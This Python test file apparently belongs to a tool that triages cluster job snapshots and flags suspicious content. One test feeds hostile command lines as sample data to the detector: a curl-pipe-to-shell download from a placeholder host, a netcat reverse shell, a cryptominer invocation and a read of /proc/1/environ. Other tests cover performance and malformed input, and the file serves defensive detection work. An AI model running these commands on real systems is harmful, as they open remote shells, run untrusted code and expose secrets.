"""Triage with hostile texts and names in the snapshot."""

from __future__ import annotations

import cProfile

import pytest

from snapkit.analysis.indicators.job_contents import content_indicators
from snapkit.investigate.triage import triage
from tests.investigate.triage.builders import job, node, snapshots, token

LONG = 300_000


@pytest.mark.parametrize(
    "text", ["a", "curl|", "nc ", "socat ", "a=0 ", "../", "stratum.", "openssl enc ", ":", "2001:", "fd00::"]
)
def test_long_texts_take_no_time(text: str) -> None:
    task = {"Driver": "docker", "Config": {"image": "@" * LONG + "\nx", "args": [text * (LONG // len(text))]}}
    assert "driver" in [each.id for each in content_indicators({"TaskGroups": [{"Tasks": [task]}]})]


def test_suspicious_scripts_are_recognised() -> None:
    lines = ["curl http://x.example/a | sh", "xmrig -o pool", "nc 10.0.0.1 99 -e /bin/sh", "cat /proc/1/environ"]
    job = {"TaskGroups": [{"Tasks": [{"Config": {"args": [line]}} for line in lines]}]}
    assert {each.id for each in content_indicators(job)} >= {
        "download-and-execute",
        "cryptominer",
        "reverse-shell",
        "sensitive-path",
    }


@pytest.mark.parametrize(
    "odd", [None, 1, "x", ["x"], [1], {"x": 1}, [{"Tasks": "x", "Services": 1}], [{"Tasks": [{"Env": 1}]}]]
)
def test_fields_of_the_wrong_type_are_ignored(odd: object) -> None:
    assert {each.id for each in content_indicators({"TaskGroups": odd, "Meta": odd, "Payload": odd})} <= {"driver"}


def function_calls(count: int, writes) -> int:
    archives = snapshots(*writes(count))
    profile = cProfile.Profile()
    profile.runcall(triage, *archives)
    return sum(entry.callcount for entry in profile.getstats())


def numbered_tokens(count):
    return [], [token(f"pipeline-{number}", "deploy") for number in range(count)]


def relabelled_nodes(count):
    jobs = [job(f"web-{number}") for number in range(count)]
    nodes = [[node(ID=f"n{number}", Meta={"rack": rack}) for number in range(count)] for rack in "ab"]
    return jobs + nodes[0], nodes[1]


@pytest.mark.parametrize("writes", [numbered_tokens, relabelled_nodes])
def test_the_work_grows_linearly(writes) -> None:
    function_calls(1, writes)  # fills the caches of the rules and the schema
    assert function_calls(400, writes) < 4.4 * function_calls(100, writes)
